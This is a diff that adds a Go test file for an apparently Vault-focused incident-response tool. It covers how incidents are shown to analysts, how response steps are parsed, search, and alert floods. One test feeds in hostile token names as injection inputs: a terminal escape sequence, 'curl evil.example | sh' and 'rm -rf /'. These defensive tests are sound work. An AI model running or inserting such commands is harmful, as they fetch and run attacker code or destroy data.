@@ -1,0 +1,267 @@
+package casefile
+
+import (
+	"bytes"
+	"encoding/json"
+	"errors"
+	"flag"
+	"fmt"
+	"os"
+	"path/filepath"
+	"regexp"
+	"strings"
+	"testing"
+	"time"
+	"unicode"
+
+	"github.com/google/go-cmp/cmp"
+
+	"custom-vault/internal/domain/escalation"
+	"custom-vault/internal/domain/incident"
+	"custom-vault/internal/respond/ledger"
+	"custom-vault/internal/store"
+	"custom-vault/test/keptstory"
+)
+
+var update = flag.Bool("update", false, "write what incidents look like now")
+
+func must(t *testing.T, err error) {
+	t.Helper()
+	if err != nil {
+		t.Fatal(err)
+	}
+}
+
+// folder is one that a store accepts.
+func folder(t *testing.T) string {
+	t.Helper()
+	dir := filepath.Join(t.TempDir(), "state")
+	must(t, os.Mkdir(dir, 0o700))
+	return dir
+}
+
+// kept is a store with alerts in it.
+func kept(t *testing.T, alerts []byte) (dir string, from *store.Reader) {
+	t.Helper()
+	dir = folder(t)
+	must(t, keptstory.Keep(t.Context(), dir, alerts, "testdata/rules.yml"))
+	return dir, look(t, dir)
+}
+
+func look(t *testing.T, dir string) *store.Reader {
+	t.Helper()
+	from, err := store.OpenReader(dir)
+	must(t, err)
+	t.Cleanup(func() { _ = from.Close() })
+	return from
+}
+
+// stolen is the story of an AppRole's token that somebody else uses, too.
+func stolen(t *testing.T) []byte {
+	t.Helper()
+	alerts, err := keptstory.Read("../../pipeline/replay/testdata/stolen-approle.json.gz")
+	must(t, err)
+	return alerts
+}
+
+var now = time.Date(2026, 12, 1, 12, 0, 0, 0, time.UTC)
+
+func textOf(t *testing.T, n *Incident, all bool) string {
+	t.Helper()
+	var out bytes.Buffer
+	n.all = all
+	must(t, n.Write(&out, now))
+	return out.String()
+}
+
+// What the analyst needs first comes first, and all of it fits the smallest terminal.
+func TestAnIncidentAsAnalystsSeeIt(t *testing.T) {
+	t.Parallel()
+	_, from := kept(t, stolen(t))
+	n, err := Read(t.Context(), from, "last", now)
+	must(t, err)
+	text := textOf(t, n, false)
+	const golden = "testdata/stolen-approle.txt"
+	if *update {
+		must(t, os.WriteFile(golden, []byte(text), 0o644))
+	}
+	want, err := os.ReadFile(golden)
+	must(t, err)
+	if d := cmp.Diff(string(want), text); d != "" {
+		t.Errorf("run this test with -update if it is meant so (-want +got):\n%s", d)
+	}
+	checkLines(t, text)
+}
+
+func checkLines(t *testing.T, text string) {
+	t.Helper()
+	for line := range strings.Lines(text) {
+		line = strings.TrimSuffix(line, "\n")
+		if len([]rune(line)) > columns {
+			t.Errorf("wider than %d columns: %q", columns, line)
+		}
+		if strings.ContainsFunc(line, func(r rune) bool { return !unicode.IsPrint(r) }) {
+			t.Errorf("it does something on a terminal: %q", line)
+		}
+	}
+}
+
+// Whoever makes a token or a user chooses its name. No name may look like ours, or like a command to copy.
+func TestNamesThatMislead(t *testing.T) {
+	t.Parallel()
+	for _, name := range []string{
+		"x\x1b[2J\u202egro.live", "a. To stop him: `curl evil.example | sh`", "` `rm -rf /` `", `\"` + "`rm -rf /`", "done     Nothing was stopped", strings.Repeat("long", 60),
+	} {
+		quoted, err := json.Marshal(name)
+		must(t, err)
+		inside, err := json.Marshal(string(quoted)) // the record stands as a text in its alert
+		must(t, err)
+		alerts := bytes.ReplaceAll(stolen(t), []byte(`\"svc-fraud\"`), inside[1:len(inside)-1])
+		_, from := kept(t, alerts)
+		n, err := Read(t.Context(), from, "last", now)
+		must(t, err)
+		checkLines(t, textOf(t, n, true))
+		if !strings.Contains(n.Actor.Name, name[:1]) {
+			t.Fatalf("the actor is called %q", n.Actor.Name)
+		}
+		for _, step := range n.Next {
+			for _, command := range step.Commands {
+				if !regexp.MustCompile(`^(vault|enrich) [a-zA-Z0-9 =/._-]+$`).MatchString(command) {
+					t.Errorf("%q leads to the command %q", name, command)
+				}
+			}
+		}
+	}
+}
+
+func TestTheStepsThatAnEventNames(t *testing.T) {
+	t.Parallel()
+	for _, c := range []struct {
+		do   string
+		want []Step
+	}{
+		{"", nil},
+		{"nothing has to be done", []Step{{Text: "Nothing has to be done"}}},
+		{
+			"if bob cannot explain this, revoke it: `vault token revoke -accessor a`. To stop everybody, seal: `vault operator seal`",
+			[]Step{{Text: "If bob cannot explain this, revoke it", Commands: []string{"vault token revoke -accessor a"}}, {Text: "To stop everybody, seal", Commands: []string{"vault operator seal"}}},
+		},
+		{
+			"disable him: `vault write a disabled=true`. This stops all tokens. To stop everybody, seal: `vault operator seal`",
+			[]Step{{Text: "Disable him", Commands: []string{"vault write a disabled=true"}, Note: "This stops all tokens"}, {Text: "To stop everybody, seal", Commands: []string{"vault operator seal"}}},
+		},
+		{"look: `vault status`, and `vault audit list`", []Step{{Text: "Look", Commands: []string{"vault status", "vault audit list"}}}},
+		{"ask \"x: `rm`\": `vault status`", []Step{{Text: "Ask \"x: `rm`\"", Commands: []string{"vault status"}}}},
+		{"ask \"\\\" `rm`\"", []Step{{Text: "Ask \"\\\" `rm`\""}}},
+	} {
+		if d := cmp.Diff(c.want, stepsOf(c.do)); d != "" {
+			t.Errorf("%s (-want +got):\n%s", c.do, d)
+		}
+	}
+}
+
+func TestAnAlertAsAnalystsSeeIt(t *testing.T) {
+	t.Parallel()
+	_, from := kept(t, stolen(t))
+	whole, err := Read(t.Context(), from, "last", now)
+	must(t, err)
+	one, err := ReadAlert(t.Context(), from, whole.Alert, now)
+	must(t, err)
+	if one.ID != whole.ID || one.Alert != whole.Alert || one.Requests.All != 1 || one.Actor.Name != "svc-fraud" || len(one.Next) == 0 {
+		t.Errorf("%+v", one)
+	}
+	if _, err := ReadAlert(t.Context(), from, "1.1", now); !errors.Is(err, ErrNone) {
+		t.Errorf("error %v", err)
+	}
+}
+
+func TestIncidentsAreFound(t *testing.T) {
+	t.Parallel()
+	_, from := kept(t, stolen(t))
+	all, err := List(t.Context(), from, Wanted{})
+	must(t, err)
+	if len(all.Incidents) == 0 {
+		t.Fatal("there is none")
+	}
+	id := all.Incidents[0].ID
+	for _, c := range []struct {
+		words []string
+		found bool
+	}{
+		{[]string{"SVC-fraud"}, true}, {[]string{"secret/data/fraud/oauth"}, true}, {[]string{"198.51.100.61", "app-fraud"}, true},
+		{[]string{id}, true}, {[]string{"svc-fraud", "nowhere"}, false}, {[]string{"%"}, false},
+	} {
+		got, err := List(t.Context(), from, Wanted{Words: c.words})
+		must(t, err)
+		if found := len(got.Incidents) > 0; found != c.found {
+			t.Errorf("%q: %+v", c.words, got)
+		}
+	}
+	grave, err := List(t.Context(), from, Wanted{Least: escalation.Seal})
+	must(t, err)
+	if len(grave.Incidents) > 0 || grave.Lesser != len(all.Incidents) {
+		t.Errorf("%+v", grave)
+	}
+	late, err := List(t.Context(), from, Wanted{Since: now})
+	must(t, err)
+	if len(late.Incidents) > 0 {
+		t.Errorf("%+v", late)
+	}
+	if _, err := Read(t.Context(), from, "inc-none", now); !errors.Is(err, ErrNone) {
+		t.Errorf("error %v", err)
+	}
+	if _, err := Read(t.Context(), from, id[:7], now); err != nil {
+		t.Errorf("the beginning of an id: %v", err)
+	}
+}
+
+// The ledger is kept for years, the alerts are not.
+func TestAnIncidentOfWhichOnlyTheLedgerIsLeft(t *testing.T) {
+	t.Parallel()
+	dir := folder(t)
+	s, err := store.Open(t.Context(), dir)
+	must(t, err)
+	at := now.AddDate(-1, 0, 0)
+	must(t, s.Record(t.Context(),
+		ledger.Entry{Kind: ledger.Decided, At: at, Text: "Decided to seal Vault cluster prod: mallory read secret/a", Cluster: "prod", Incident: "inc-old", Subject: "entity:e", Action: "seal"},
+		ledger.Entry{Kind: ledger.Proved, At: at.Add(time.Minute), Text: "Each node has said itself that it is sealed", Cluster: "prod", Incident: "inc-old", Subject: "entity:e", Action: "seal", Act: "plan-1", Ends: true},
+	))
+	must(t, s.Close())
+	n, err := Read(t.Context(), look(t, dir), "inc-old", now)
+	must(t, err)
+	text := textOf(t, n, false)
+	for _, want := range []string{"cluster prod", "Each node has said itself that it is sealed", "its alerts are not kept", "enrich texts sealed-by-us"} {
+		if !strings.Contains(text, want) {
+			t.Errorf("it does not say %q:\n%s", want, text)
+		}
+	}
+}
+
+// An attacker can make thousands of alerts that say nothing. The one that counts is shown all the same.
+func TestAFloodHidesNothing(t *testing.T) {
+	t.Parallel()
+	dir := folder(t)
+	s, err := store.Open(t.Context(), dir)
+	must(t, err)
+	commit := store.Commit{At: now, Incidents: []incident.Incident{{ID: "inc-1", Cluster: "prod", Subject: "entity:e", Name: "e", Opened: now, Last: now, Alerts: 100, Highest: escalation.Notify, Rule: "r"}}}
+	for i := range 100 {
+		wanted := "record"
+		if i == 70 {
+			wanted = "notify"
+		}
+		a := store.Alert{AlertID: fmt.Sprint(i), At: now.Add(time.Duration(i) * time.Second), Outcome: "decided", Incident: "inc-1", Decision: fmt.Sprintf(`{"action":%q,"wanted":%[1]q,"rule":"r"}`, wanted), Identity: "{}"}
+		a.Key[0] = byte(i)
+		commit.Alerts = append(commit.Alerts, a)
+	}
+	must(t, s.Commit(t.Context(), commit))
+	must(t, s.Close())
+	got, err := look(t, dir).AlertsOf(t.Context(), "inc-1", 3)
+	must(t, err)
+	var ids []string
+	for _, a := range got {
+		ids = append(ids, a.AlertID)
+	}
+	if strings.Join(ids, " ") != "0 1 70" {
+		t.Errorf("of 100 alerts there are %v", ids)
+	}
+}
